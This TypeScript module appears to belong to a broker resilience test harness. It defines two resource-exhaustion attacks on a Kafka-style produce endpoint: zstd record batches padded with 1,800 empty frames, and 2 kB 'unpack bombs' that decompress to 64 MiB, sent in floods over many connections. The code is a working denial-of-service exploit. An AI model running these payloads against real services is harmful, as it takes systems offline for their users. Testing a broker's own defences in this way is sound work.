import { zstdCompressSync } from "node:zlib";
import { setTimeout as sleep } from "node:timers/promises";
import { crc32c } from "@sordini/base";
import { BatchBuilder, type Compression } from "@sordini/records";
import { type Attack, isOver, type Target } from "./attack.ts";
import { methods, produceRequest } from "./methods.ts";
import { openConnections } from "./raw-client.ts";

// Sound record batches that cost more than their size says.

const mebibyte = 1 << 20;
const emptyFrame = Buffer.from("28b52ffd2000010000", "hex");

export const tinyFrames: Attack = {
  name: "tiny-frames",
  what: "zstd batches of 16 KiB that are one frame with a record and 1,800 empty ones",
  goodValueBytes: 48 << 10,
  strike: (target) => {
    const frames = Buffer.concat(Array.from({ length: 1800 }, () => emptyFrame));
    const batch = zstdBatch("x", (bytes) => Buffer.concat([zstdCompressSync(bytes), frames]));
    return produceEach(target, { batch, connections: 4, perRequest: 64 });
  },
};

export const unpackBombs: Attack = {
  name: "unpack-bombs",
  what: "zstd batches of 2 kB that unpack to 64 MiB, from 30 connections",
  goodValueBytes: 48 << 10,
  strike: (target) => {
    const value = Buffer.alloc(64 * mebibyte - 1024);
    const batch = zstdBatch(value, (bytes) => zstdCompressSync(bytes));
    return produceEach(target, { batch, connections: 30, perRequest: 1 });
  },
};

function zstdBatch(value: Uint8Array | string, pack: (bytes: Uint8Array) => Uint8Array) {
  const builder = new BatchBuilder({ bytesMax: 65 * mebibyte });
  builder.append({ value }, Date.now());
  const compression: Compression = {
    compress: (_, bytes) => pack(bytes),
    decompress: (_, bytes) => bytes,
  };
  return builder.build({ crc32c, compressWith: { codec: "zstd", compression } });
}

/** On each connection a request behind the other, as soon as something is answered. */
async function produceEach(
  target: Target,
  shape: { readonly batch: Uint8Array; readonly connections: number; readonly perRequest: number },
): Promise<string> {
  const connections = await openConnections(target.client, shape.connections);
  const batches = Buffer.concat(Array.from({ length: shape.perRequest }, () => shape.batch));
  const parts = target.partitions.slice(0, 1).map((partition) => ({ partition, batches }));
  let [sent, answered] = [0, 0];
  const pump = async (connection: (typeof connections)[number]): Promise<void> => {
    const call = connection.call(methods.produce);
    while (call.isOpen && !isOver(target)) {
      const before = call.receivedBytes;
      await call.send(produceRequest(++sent, parts, target.topicId));
      while (call.isOpen && call.receivedBytes === before && !isOver(target)) await sleep(2);
      if (call.receivedBytes > before) answered++;
    }
  };
  await Promise.all(connections.map(pump));
  const what = `${shape.perRequest} batches of ${shape.batch.length} bytes`;
  return `${sent} requests of ${what}, ${answered} answered`;
}

export const batchAttacks: readonly Attack[] = [tinyFrames, unpackBombs];
